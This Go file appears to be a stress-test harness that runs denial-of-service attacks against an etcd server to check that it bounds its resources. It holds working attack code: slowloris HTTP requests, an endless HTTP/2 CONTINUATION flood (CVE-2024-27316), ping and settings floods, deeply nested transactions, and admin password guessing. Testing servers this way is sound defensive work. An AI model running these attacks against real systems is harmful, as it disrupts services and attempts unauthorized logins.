package main

import (
	"context"
	"crypto/rand"
	"crypto/tls"
	"fmt"
	"io"
	"net"
	"strings"
	"sync"
	"time"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	clientv3 "go.etcd.io/etcd/client/v3"
	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
	"google.golang.org/grpc/metadata"
	"google.golang.org/protobuf/encoding/protowire"
)

const (
	// Number of connections opened by the attacks that just keep them idle.
	idle = 10_000
	// Login attempts started per second.
	loginsPerSecond = 200
	// Depth of nested transactions in one request.
	depth = 5_000
)

// bounds are attacks that never finish a request, send without limit, or never read the response. The server must bound
// the resources it spends on them.
var bounds = []attack{
	{name: "idle-tls-connections", tls: true, run: idleTLS},
	{name: "tls-without-hello", tls: true, run: silentConnections},
	{name: "slow-http-headers", run: slowly("POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nX-Slow: ")},
	{name: "slow-http-bodies", run: slowly("POST /v3/kv/put HTTP/1.1\r\nHost: x\r\nContent-Length: 1000000\r\n\r\n{")},
	{name: "slow-grpc-headers", run: slowHeaders},
	{name: "endless-grpc-headers", run: endlessHeaders},
	{name: "giant-metadata", run: giantMetadata},
	{name: "lists-over-http-untaken", run: untakenHTTP("/v3/kv/range", `{"key": "bG9uZy8=", "range_end": "bG9uZzA="}`)},
	{name: "watches-over-http-untaken", run: untakenHTTP("/v3/watch",
		`{"create_request": {"key": "bG9uZy8=", "range_end": "bG9uZzA=", "start_revision": 2, "prev_kv": true}}`)},
	{name: "pings", run: flood(func(framer *http2.Framer, number uint32) error {
		return framer.WritePing(false, [8]byte{byte(number)})
	})},
	{name: "settings", run: flood(func(framer *http2.Framer, number uint32) error {
		return framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 1<<20 + number%2})
	})},
	{name: "lease-keepalives", run: keepalives},
	{name: "nested-transactions", run: inOneGo("/etcdserverpb.KV/Txn", func() []byte { return framed(nested(depth)) })},
	{name: "nested-json", run: nestedJSON},
	{name: "logins", users: true, run: logins},
}

// idleTLS completes the handshake of many connections and sends nothing else.
func idleTLS(endpoint string) {
	var lock sync.Mutex
	var open []net.Conn
	var running sync.WaitGroup
	until := time.Now().Add(3 * length)
	for range 50 {
		running.Go(func() {
			dialer := tls.Dialer{Config: &tls.Config{InsecureSkipVerify: true, NextProtos: []string{"h2"}}}
			for range idle / 50 {
				ctx, cancel := context.WithDeadline(context.Background(), until)
				c, err := dialer.DialContext(ctx, "tcp", endpoint)
				cancel()
				if err != nil {
					return
				}
				lock.Lock()
				open = append(open, c)
				lock.Unlock()
			}
		})
	}
	running.Wait()
	time.Sleep(time.Second)
	closeAll(open)
}

// slowly returns an attack that sends the beginning of an HTTP request, and then one byte a second.
func slowly(beginning string) func(string) {
	return func(endpoint string) {
		open := openMany(endpoint, 1000)
		for _, c := range open {
			io.WriteString(c, beginning)
		}
		for range int(length / time.Second) {
			time.Sleep(time.Second)
			for _, c := range open {
				io.WriteString(c, "x")
			}
		}
		closeAll(open)
	}
}

// slowHeaders starts sending a gRPC request's headers and never finishes them.
func slowHeaders(endpoint string) {
	var open []net.Conn
	for range 1000 {
		c, framer, err := dial(endpoint)
		if err != nil {
			break
		}
		open = append(open, c)
		framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 1, BlockFragment: headers(endpoint, rangeMethod)})
	}
	time.Sleep(length)
	closeAll(open)
}

// endlessHeaders sends CONTINUATION frames for as long as the server reads them (CVE-2024-27316).
func endlessHeaders(endpoint string) {
	field := headers(endpoint, rangeMethod, hpack.HeaderField{Name: "x", Value: strings.Repeat("~", 16_000), Sensitive: true})
	onConnections(endpoint, func(framer *http2.Framer) {
		err := framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 1, BlockFragment: headers(endpoint, rangeMethod)})
		for err == nil {
			err = framer.WriteContinuation(1, false, field[:16_000])
		}
	})
}

// giantMetadata sends requests with a megabyte of metadata, as a client can by mistake.
func giantMetadata(endpoint string) {
	inTime(20, func(ctx context.Context, c *clientv3.Client) {
		c.Get(metadata.AppendToOutgoingContext(ctx, "x", strings.Repeat("~", 1<<20)), "others/put")
	})(endpoint)
}

// untakenHTTP returns an attack that sends requests to the JSON gateway and never reads the responses.
func untakenHTTP(path, body string) func(string) {
	return func(endpoint string) {
		open := openMany(endpoint, 20*connections)
		for _, c := range open {
			fmt.Fprintf(c, "POST %s HTTP/1.1\r\nHost: %s\r\nContent-Length: %d\r\n\r\n%s", path, endpoint, len(body), body)
		}
		time.Sleep(length)
		closeAll(open)
	}
}

// flood returns an attack that repeats a frame as fast as the server reads it, and never reads the replies.
func flood(frame func(framer *http2.Framer, number uint32) error) func(string) {
	return func(endpoint string) {
		onConnections(endpoint, func(framer *http2.Framer) {
			for number := uint32(0); frame(framer, number) == nil; number++ {
			}
		})
	}
}

// keepalives renews a lease without a pause and never reads the responses.
func keepalives(endpoint string) {
	client := connect(endpoint)
	defer client.Close()
	lease, err := client.Grant(context.Background(), 60)
	if err != nil {
		return
	}
	message := encode(&pb.LeaseKeepAliveRequest{ID: int64(lease.ID)})
	onConnections(endpoint, func(framer *http2.Framer) {
		err := begin(framer, endpoint, "/etcdserverpb.Lease/LeaseKeepAlive", 1, message, false)
		// Keep sending, beyond the server's initial flow-control window.
		for err == nil {
			err = framer.WriteData(1, false, message)
		}
	})
}

// inOneGo returns an attack that sends the same request on one new stream after another, reconnecting whenever the
// connection fails.
func inOneGo(method string, message func() []byte) func(string) {
	return func(endpoint string) {
		encoded := message()
		onConnections(endpoint, func(framer *http2.Framer) {
			for stream := uint32(1); begin(framer, endpoint, method, stream, encoded, true) == nil; stream += 2 {
			}
		})
	}
}

// nested returns a transaction with this many levels, each of which reads a key and contains the next one.
func nested(levels int) []byte {
	const success, requestRange, requestTxn, key = 2, 1, 4, 1
	field := func(number protowire.Number, value []byte) []byte {
		return protowire.AppendBytes(protowire.AppendTag(nil, number, protowire.BytesType), value)
	}
	read := field(success, field(requestRange, field(key, []byte("a"))))
	var txn []byte
	for range levels {
		txn = append(field(success, field(requestTxn, txn)), read...)
	}
	return txn
}

func nestedJSON(endpoint string) {
	body := strings.Repeat(`{"success":[{"request_txn":`, 50_000)
	until := time.Now().Add(length)
	var running sync.WaitGroup
	for range 20 {
		running.Go(func() {
			for time.Now().Before(until) {
				c, err := net.DialTimeout("tcp", endpoint, time.Second)
				if err != nil {
					continue
				}
				c.SetDeadline(until)
				fmt.Fprintf(c, "POST /v3/kv/txn HTTP/1.1\r\nHost: %s\r\nContent-Length: %d\r\n\r\n%s", endpoint, len(body), body)
				c.Read(make([]byte, 1))
				c.Close()
			}
		})
	}
	running.Wait()
}

// logins tries passwords. Each attempt costs the server tens of milliseconds by design.
func logins(endpoint string) {
	client := connect(endpoint)
	defer client.Close()
	ctx, cancel := context.WithTimeout(context.Background(), length)
	defer cancel()
	var running sync.WaitGroup
	for tick := time.NewTicker(time.Second / loginsPerSecond); ctx.Err() == nil; <-tick.C {
		running.Go(func() { client.Authenticate(ctx, "admin", rand.Text()) })
	}
	running.Wait()
}

// onConnections runs a function on many connections until the time is up. A connection that the server closes is
// replaced.
func onConnections(endpoint string, run func(*http2.Framer)) {
	until := time.Now().Add(length)
	var running sync.WaitGroup
	for range 20 {
		running.Go(func() {
			for time.Now().Before(until) {
				c, framer, err := dial(endpoint)
				if err != nil {
					continue
				}
				c.SetDeadline(until)
				run(framer)
				c.Close()
			}
		})
	}
	running.Wait()
}

func openMany(endpoint string, count int) []net.Conn {
	var open []net.Conn
	for range count {
		c, err := net.DialTimeout("tcp", endpoint, time.Second)
		if err != nil {
			break
		}
		open = append(open, c)
	}
	return open
}

func closeAll(open []net.Conn) {
	for _, c := range open {
		c.Close()
	}
}
